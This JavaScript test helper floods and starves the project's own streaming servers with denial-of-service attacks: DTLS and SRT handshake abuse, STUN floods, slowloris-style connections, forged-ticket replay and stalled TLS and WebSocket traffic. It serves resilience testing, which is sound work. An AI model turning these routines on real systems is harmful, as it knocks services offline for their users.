// attacks.mjs NAME TARGETS SITE...: attacks our own programs from those addresses, until it is stopped.
// It is for strangers_test.mjs, whose network leads nowhere. Once a second it prints the UDP bytes sent and got.
import { randomBytes } from "node:crypto";
import { createSocket } from "node:dgram";
import { connect } from "node:net";

const [name, json, ...sites] = process.argv.slice(2);
const { origin, relay, viewer, ticket } = JSON.parse(json);
const udpBytes = { sent: 0, got: 0 };
const ignore = () => {};
const hex = (text) => Buffer.from(text.replaceAll(" ", ""), "hex");
const bigEndian = (value, size) => hex(value.toString(16).padStart(2 * size, "0"));
const counted = (size, ...parts) => Buffer.concat([bigEndian(Buffer.concat(parts).length, size), ...parts]);

// Calls `act` so often, with each site in turn.
function repeat(perSecond, act) {
  const began = Date.now();
  let done = 0;
  setInterval(() => {
    const due = ((Date.now() - began) * perSecond) / 1000;
    for (done = Math.max(done, Math.floor(due - perSecond / 10)); done < due; ++done) act(sites[done % sites.length]);
  }, 2);
}

// Returns a function that sends. `receive` gets each answer, and that function.
function udp(site, [host, port], receive = ignore, lifeMs = null) {
  const socket = createSocket("udp4").on("error", ignore).bind(0, site);
  let open = true;
  const send = (bytes) => {
    udpBytes.sent += bytes.length;
    if (open) socket.send(bytes, port, host);
  };
  socket.on("message", (bytes) => ((udpBytes.got += bytes.length), receive(bytes, send)));
  if (lifeMs) setTimeout(() => ((open = false), socket.close()), lifeMs);
  return send;
}

const tcp = (site, [host, port]) => connect({ host, port, localAddress: site }).on("error", ignore);

// Keeps up to `count` connections, and opens 500 a second in place of those that are closed.
function hold(count, target, begin) {
  let open = 0;
  repeat(500, (site) => {
    if (open === count) return;
    ++open;
    begin(tcp(site, target).on("close", () => --open));
  });
}

function keepSending(socket, bytes, everyMs) {
  socket.write(bytes);
  const timer = setInterval(() => socket.writableNeedDrain || socket.write(bytes), everyMs);
  socket.on("close", () => clearInterval(timer));
}

const get = (path, headers = "") => `GET ${path} HTTP/1.1\r\nHost: x\r\n${headers}\r\n`;
const download = (socket) => keepSending(socket.resume(), get("/viewer.wasm").repeat(5), 1000);
const dtlsRecord = (epoch, number, body) => Buffer.concat([hex("16 fefd"), bigEndian(epoch, 2), bigEndian(number, 6), counted(2, body)]);

function dtlsHello(cookie) {
  const number = cookie.length > 0 ? 1 : 0;
  const extensions = hex(`000a 0004 0002 0017  000b 0002 0100  000d 0004 0002 0403  0015 0028 ${"00".repeat(40)}`);
  const body = counted(3, hex("fefd"), Buffer.alloc(33), counted(1, cookie), hex("0002 c02b 0100"), counted(2, extensions));
  return dtlsRecord(0, number, Buffer.concat([hex("01"), body.subarray(0, 3), bigEndian(number, 2), hex("000000"), body]));
}

// Without a cookie it asks for one. With it, it offers a key that is wrapped with the wrong passphrase.
function srtHandshake(id, cookie) {
  const [version, type] = cookie ? ["00000005 0002 0003", "ffffffff"] : ["00000004 0000 0002", "00000001"];
  const head = hex(`80000000 ${"00".repeat(12)} ${version} 00000001 000005dc 00002000 ${type}`);
  if (!cookie) return Buffer.concat([head, id, Buffer.alloc(20)]);
  const extensions = hex("0001 0003 00010501 000000bf 00780078  0003 000e 12202901 00000000 02000200 00000404");
  return Buffer.concat([head, id, cookie, Buffer.alloc(16), extensions, randomBytes(40)]);
}

const ATTACKS = {
  // Returns the cookie, and then sends records of an epoch that never begins.
  dtls() {
    const records = Buffer.concat(Array.from({ length: 100 }, (_, n) => dtlsRecord(1, n + 1, Buffer.alloc(1))));
    const answer = (bytes, send) => {
      if (bytes[13] === 3) send(dtlsHello(bytes.subarray(28, 28 + bytes[27])));
      if (bytes[13] === 2) for (let at = 0; at < records.length; at += 28) send(records.subarray(at, at + 28));
    };
    repeat(300, (site) => udp(site, [origin, 7700], answer, 1000)(dtlsHello(Buffer.alloc(0))));
    repeat(50, (site) => udp(site, [viewer, 7000], answer, 1000)(dtlsHello(Buffer.alloc(0))));
  },
  stun() {
    const check = Buffer.concat([hex("0001 003c 2112a442"), randomBytes(12), hex("0006 0038"), Buffer.alloc(56)]);
    for (const target of [[origin, 7700], [relay, 7000], [viewer, 7000]]) {
      const senders = Object.fromEntries(sites.map((site) => [site, udp(site, target)]));
      repeat(5000, (site) => senders[site](check));
    }
  },
  idlers: () => hold(700, [origin, 7700], (socket) => keepSending(socket.resume(), get("/x"), 2000)),
  // Asks for the largest file again and again, and reads nothing.
  hoarders: () => hold(700, [origin, 7700], (socket) => keepSending(socket.pause(), get("/viewer.wasm").repeat(30), 2000)),
  // Reads it, too. Each site has as many connections as a browser, or all of them together a full server's.
  downloaders: () => hold(6 * sites.length, [origin, 7700], download),
  crowd: () => hold(500, [origin, 7700], download),
  // Shows a ticket whose signature is another's.
  tickets() {
    const forged = ticket.replace(/\.[^.]{8}([^.]+)$/, ".AAAAAAAA$1");
    hold(200, [relay, 8080], (socket) => keepSending(socket.resume(), get(`/live.m3u8?ticket=${forged}`).repeat(5), 200));
  },
  // At the link between origins, begins a long TLS record and goes on with it a byte at a time.
  partners: () => hold(200, [origin, 7701], (socket) => (socket.resume().write(hex("16 0301 3000")), keepSending(socket, hex("00"), 1000))),
  // Pings without reading the answers.
  websockets() {
    const upgrade = `Upgrade: websocket\r\nConnection: Upgrade\r\nSec-WebSocket-Version: 13\r\nSec-WebSocket-Key: ${"A".repeat(22)}==\r\n`;
    const pings = hex("82 81 00000000 12".repeat(50));
    hold(700, [relay, 8080], (socket) => {
      socket.write(get("/socket", upgrade));
      socket.once("data", () => keepSending(socket.pause(), pings, 500));
    });
  },
  // Half of the callers send nothing, and half a byte now and then.
  rtmp() {
    repeat(250, (site) => {
      const socket = tcp(site, [origin, 1935]).resume();
      if (Math.random() < 0.5) keepSending(socket, hex("03"), 500);
      setTimeout(() => socket.destroy(), 3000);
    });
  },
  srt() {
    repeat(1000, (site) => {
      const id = bigEndian(1 + Math.floor(Math.random() * 1e9), 4);
      const answer = (bytes, send) => bytes.length >= 48 && bytes.readInt32BE(36) === 1 && send(srtHandshake(id, bytes.subarray(44, 48)));
      udp(site, [origin, 8890], answer, 300)(srtHandshake(id));
    });
  },
};

ATTACKS[name]();
setInterval(() => console.log(JSON.stringify(udpBytes)), 1000);
